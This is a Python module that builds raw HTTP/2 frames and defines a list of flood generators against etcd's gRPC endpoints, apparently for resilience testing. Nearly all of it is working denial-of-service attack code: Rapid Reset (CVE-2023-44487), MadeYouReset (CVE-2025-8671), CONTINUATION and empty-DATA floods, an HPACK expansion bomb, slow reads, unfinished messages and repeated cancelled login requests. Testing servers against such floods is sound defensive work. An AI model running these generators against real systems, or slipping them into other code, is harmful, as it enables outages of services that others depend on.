# SPDX-License-Identifier: Apache-2.0
"""Raw HTTP/2 frames, and floods of them. A flood is a generator of the bytes that follow a connection's preface."""
import struct

from etcd3.etcdrpc import rpc_pb2

DATA, HEADERS, PRIORITY, RST_STREAM, SETTINGS, PING, GOAWAY, WINDOW_UPDATE, CONTINUATION = 0, 1, 2, 3, 4, 6, 7, 8, 9
END_STREAM, END_HEADERS = 1, 4
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
STREAM_MAX = 0x7fffffff
RANGE, WATCH, AUTHENTICATE = "/etcdserverpb.KV/Range", "/etcdserverpb.Watch/Watch", "/etcdserverpb.Auth/Authenticate"


def frame(kind, flags, stream, data=b""):
    return struct.pack(">I", len(data))[1:] + bytes([kind, flags]) + struct.pack(">I", stream) + data


def text(s):
    """An HPACK string, not Huffman coded."""
    b = s if isinstance(s, bytes) else s.encode()
    n = len(b)
    if n < 127:
        return bytes([n]) + b
    out, n = b"\x7f", n - 127
    while n >= 128:
        out, n = out + bytes([n % 128 + 128]), n // 128
    return out + bytes([n]) + b


def block(path, **more):
    fields = {":method": "POST", ":scheme": "http", ":path": path, "content-type": "application/grpc", **more}
    return b"".join(b"\0" + text(k) + text(v) for k, v in fields.items())


def message(stream, body, flags=END_STREAM):
    return frame(DATA, flags, stream, b"\0" + struct.pack(">I", len(body)) + body)


def streams():
    return range(1, STREAM_MAX, 2)


def settings():
    while True:
        yield frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 65536)) * 500


def pings():
    while True:
        yield frame(PING, 0, 0, b"12345678") * 500


def rapid_reset():
    """CVE-2023-44487: cancels each request immediately."""
    head = block(WATCH)
    for s in streams():
        yield frame(HEADERS, END_HEADERS, s, head) + frame(RST_STREAM, 0, s, b"\0\0\0\x08")


def made_to_reset():
    """CVE-2025-8671: makes the server reset each request."""
    head = block(WATCH)
    for s in streams():
        yield frame(HEADERS, END_HEADERS, s, head) + frame(WINDOW_UPDATE, 0, s, b"\x7f\xff\xff\xff")


def continuations():
    """CVE-2024-27316: sends a header block that never ends."""
    yield frame(HEADERS, 0, 1, block(RANGE))
    while True:
        yield frame(CONTINUATION, 0, 1, b"\0" + text("a" * 20) + text("b" * 2000))


def empty_continuations():
    yield frame(HEADERS, 0, 1, block(RANGE))
    while True:
        yield frame(CONTINUATION, 0, 1) * 500


def bombs():
    """Sends small header blocks that expand to 16 MB each by repeating one HPACK table entry."""
    yield frame(HEADERS, END_HEADERS | END_STREAM, 1, block(RANGE) + b"\x40" + text("bomb") + text("b" * 4000))
    for s in streams():
        if s > 1:
            yield frame(HEADERS, END_HEADERS | END_STREAM, s, block(RANGE) + b"\xbe" * 4000)


def empty_data():
    """CVE-2019-9518: sends empty DATA frames."""
    yield frame(HEADERS, END_HEADERS, 1, block(WATCH))
    while True:
        yield frame(DATA, 0, 1) * 500


def padding():
    """Sends DATA frames that contain only padding."""
    yield frame(HEADERS, END_HEADERS, 1, block(WATCH))
    while True:
        yield frame(DATA, 8, 1, b"\xff" + bytes(255)) * 50


def priorities():
    for n, s in enumerate(streams()):
        yield frame(PRIORITY, 0, s, struct.pack(">IB", (s * 7 + 2) % 10001, n % 256)) * 100


def windows():
    yield frame(HEADERS, END_HEADERS, 1, block(WATCH))
    while True:
        yield frame(WINDOW_UPDATE, 0, 1, b"\0\0\0\1") * 500


def slow_reads():
    """Requests large responses and never reads them."""
    body = rpc_pb2.RangeRequest(key=b"large").SerializeToString()
    yield frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 0))
    for s in streams():
        yield frame(HEADERS, END_HEADERS, s, block(RANGE)) + message(s, body)


def unfinished():
    """Starts large messages and never finishes them."""
    for s in streams():
        yield (frame(HEADERS, END_HEADERS, s, block(RANGE)) +
               frame(DATA, 0, s, b"\0" + struct.pack(">I", 2000000) + bytes(16000)))


def passwords():
    """Sends expensive login requests and cancels each one."""
    body = rpc_pb2.AuthenticateRequest(name="root", password="wrong").SerializeToString()
    for s in streams():
        yield (frame(HEADERS, END_HEADERS, s, block(AUTHENTICATE)) + message(s, body) +
               frame(RST_STREAM, 0, s, b"\0\0\0\x08"))


READS_NOTHING = (slow_reads, settings)
FLOODS = [settings, pings, rapid_reset, made_to_reset, continuations, empty_continuations, bombs, empty_data, padding,
          priorities, windows, slow_reads, unfinished, passwords]
